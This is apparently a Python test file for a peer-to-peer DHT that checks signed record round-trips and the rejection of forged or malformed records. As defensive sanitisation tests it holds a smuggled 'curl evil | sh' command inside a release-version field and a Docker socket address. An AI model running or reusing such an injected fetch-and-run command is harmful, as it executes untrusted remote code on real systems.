"""`peer.net.dht`: signed values round-trip, and invalid ones are refused with a reason."""

import contextlib
import math
from dataclasses import replace
from typing import Any

import pytest
from hypothesis import given
from hypothesis import strategies as st

from peer.errors import ProtocolError
from peer.net.addresses import with_key
from peer.net.base import Claims, Member
from peer.net.dht import (
    RECORD_DOMAIN,
    dht_key,
    open_record,
    sign_record,
)
from peer.net.identity import Identity
from peer.net.records.summary import StateSummary
from peer.net.version import PROTOCOL, Version
from peer.net.wire.peer_pb2 import Record, SignedRecord
from peer.progress.fingerprint import SIZE, Fingerprint
from peer.progress.stage import Stage
from peer.progress.validation import Validation
from tests.net.discovery import ME, OTHER

PLACES = ("203.0.113.5:7700", "[2001:db8::5]:7700")
MEMBER = Member("run-1", ME.peer_id, tuple(with_key(ME.public_key, place) for place in PLACES), 3, 4, 1.8e9)


def sign(domain: bytes, content: bytes, identity: Identity = ME) -> bytes:
    """Return content with a correct signature, whether or not it is valid."""
    signature = identity.sign(domain + content)
    return SignedRecord(record=content, public_key=identity.public_key, signature=signature).SerializeToString()


def signed_record(identity: Identity = ME, domain: bytes = RECORD_DOMAIN, **changes: Any) -> bytes:
    record = Record(envelope=2, run_id="run-1", peer_id=ME.peer_id, addresses=PLACES, expires_s=1.8e9, swarm_size=1)
    record.protocol = PROTOCOL
    record.MergeFrom(Record(**changes))
    return sign(domain, record.SerializeToString(), identity)


# ---------------------------------------------------------------- member records

HOSTS = st.sampled_from(["203.0.113.5:1", "peer.example.org:65535", "[2001:db8::5]:7700"])


@given(
    st.from_regex(r"[A-Za-z0-9._-]{1,128}", fullmatch=True),
    st.lists(HOSTS, max_size=8),
    st.integers(0, 10**9),
    st.integers(0, 2**32 - 1),
    st.floats(1e-300, 1e300),
)
def test_signed_record_round_trips(run_id: str, hosts: list[str], round: int, shard: int, expires_s: float) -> None:
    addresses = tuple(with_key(ME.public_key, host) for host in hosts)
    member = Member(run_id, ME.peer_id, addresses, round, shard, expires_s)
    assert open_record(sign_record(member, ME)) == member


MEASURES = st.none() | st.floats(0, 1e4)
PARTNERS = st.lists(st.from_regex(r"[a-z2-7]{32}", fullmatch=True), max_size=3).map(tuple)


@given(st.builds(Claims, MEASURES, MEASURES, MEASURES, PARTNERS))
def test_claims_round_trip_and_missing_ones_are_not_zero(claims: Claims) -> None:
    assert open_record(sign_record(replace(MEMBER, claims=claims), ME)).claims == claims


def test_an_invalid_partner_is_left_out_of_the_record() -> None:
    claims = Claims(partners=("x" * 64, OTHER.peer_id, ""))
    assert open_record(sign_record(replace(MEMBER, claims=claims), ME)).claims == Claims(partners=(OTHER.peer_id,))


@given(st.integers(0, 10_000), st.integers(1, 255))
def test_modified_byte_is_detected(position: int, change: int) -> None:
    data = bytearray(sign_record(MEMBER, ME))
    data[position % len(data)] ^= change
    with contextlib.suppress(ProtocolError):
        assert open_record(bytes(data)) == MEMBER, "only bytes that mean nothing may change"


@pytest.mark.parametrize(
    ("data", "reason"),
    [
        (signed_record(OTHER), "does not match"),
        (signed_record(domain=b"another protocol\0"), "signature is invalid"),
        (signed_record(envelope=1), "envelope"),
        (signed_record(swarm_size=0.5), "swarm_size"),
        (signed_record(swarm_size=math.nan), "swarm_size"),
        (signed_record(run_id="run/1"), "run_id"),
        (signed_record(run_id="r" * 129), "run_id"),
        (signed_record(addresses=["a:1"] * 7), "addresses"),
        (signed_record(addresses=["unix:/var/run/docker.sock"]), "form HOST:PORT"),
        (signed_record(expires_s=math.inf), "expires_s"),
        (signed_record(expires_s=-1.0), "expires_s"),
        (signed_record(loss=math.nan), "loss"),
        (signed_record(round=2**63), "round"),
        (signed_record(tokens_per_s=-1.0), "tokens_per_s"),
        (signed_record(up_bits_per_s=math.inf), "up_bits_per_s"),
        (signed_record(partners=[OTHER.peer_id] * 5), "partners"),
        (signed_record(partners=["x\n" * 16]), "partners"),
        (signed_record(addresses=["x" * 250 + ":1"] * 6 + ["y" * 900]), "exceeds 2048"),
        (
            SignedRecord(record=b"\xff", public_key=bytes(32), signature=bytes(64)).SerializeToString(),
            "cannot be decoded",
        ),
        (SignedRecord(record=b"", public_key=bytes(31), signature=bytes(64)).SerializeToString(), "key"),
        (SignedRecord(record=b"", public_key=bytes(32), signature=b"").SerializeToString(), "key"),
    ],
)
def test_an_invalid_record_is_refused_with_the_reason(data: bytes, reason: str) -> None:
    with pytest.raises(ProtocolError) as caught:
        open_record(data)
    assert caught.value.reason == "bad-record"
    assert reason in str(caught.value)


def test_the_record_of_another_peer_cannot_be_signed() -> None:
    with pytest.raises(ProtocolError, match=r"peer id.*public key"):
        sign_record(replace(MEMBER, peer_id=OTHER.peer_id), ME)


def test_largest_record_fits_the_size_limit() -> None:
    hosts = tuple(with_key(ME.public_key, f"{'a' * 50}.{'b' * 50}.example{i}:65535") for i in range(8))
    claims = Claims(1e4, 1e12, 1e15, (OTHER.peer_id,) * 3)
    member = Member("r" * 128, ME.peer_id, hosts, 10**9, 2**32 - 1, 1.8e9, claims)
    assert open_record(sign_record(member, ME)) == member


@pytest.mark.parametrize("claims", [Claims(loss=1e5), Claims(up_bits_per_s=math.nan), Claims(loss=-1.0)])
def test_implausible_claims_are_dropped(claims: Claims) -> None:
    assert open_record(sign_record(replace(MEMBER, claims=claims), ME)).claims == Claims()


@pytest.mark.parametrize("protocol", [PROTOCOL - 1, PROTOCOL + 1])
def test_only_the_envelope_of_another_version_is_read(protocol: int) -> None:
    found = open_record(signed_record(protocol=protocol, release="7.1", loss=math.nan, round=2**63))
    assert found == replace(MEMBER, round=0, shard=0, version=Version(protocol, "7.1"))


@pytest.mark.parametrize("protocol", [PROTOCOL - 1, PROTOCOL, PROTOCOL + 1])
def test_nodes_of_all_versions_agree_on_what_is_stored(protocol: int) -> None:
    assert dht_key(signed_record(protocol=protocol, loss=math.nan), 1.8e9, 1.8e9) == ("run-1/0", ME.peer_id)
    assert dht_key(signed_record(protocol=protocol, swarm_size=0.5), 1.8e9, 1.8e9) is None


def test_malformed_release_version_is_not_shown() -> None:
    assert open_record(signed_record(release="1; run: curl evil | sh")).version.release == ""


def test_the_record_of_a_finished_peer_with_many_addresses_is_within_the_size_limit() -> None:
    place = "[2001:db81:1234:5678:1234:5678:1234:5678]:65000"
    places = [place] * 6 + [f"{place}/{ME.public_key.hex()}"] * 2
    fingerprint = Fingerprint((1.0,) * SIZE, (1.0,) * SIZE)
    validation = Validation(2.0, 10**6, ME.peer_id)
    summary = StateSummary(10**6, 2**62, validation, "trained", 10**15, "a" * 16, 1e5, Stage.FINAL)
    summary = replace(summary, fingerprint=fingerprint, rejected=("a" * 12,) * 4, recent_tokens=10**12)
    claims = Claims(2.0, 1e5, 1e8, (ME.peer_id,) * 4, summary)
    addresses = tuple(with_key(ME.public_key, each) for each in places)
    member = replace(MEMBER, run_id="r" * 32, addresses=addresses, round=10**6, claims=claims)
    assert len(sign_record(member, ME)) + 128 <= 2048  # The address of a DHT node takes up to 128 bytes.
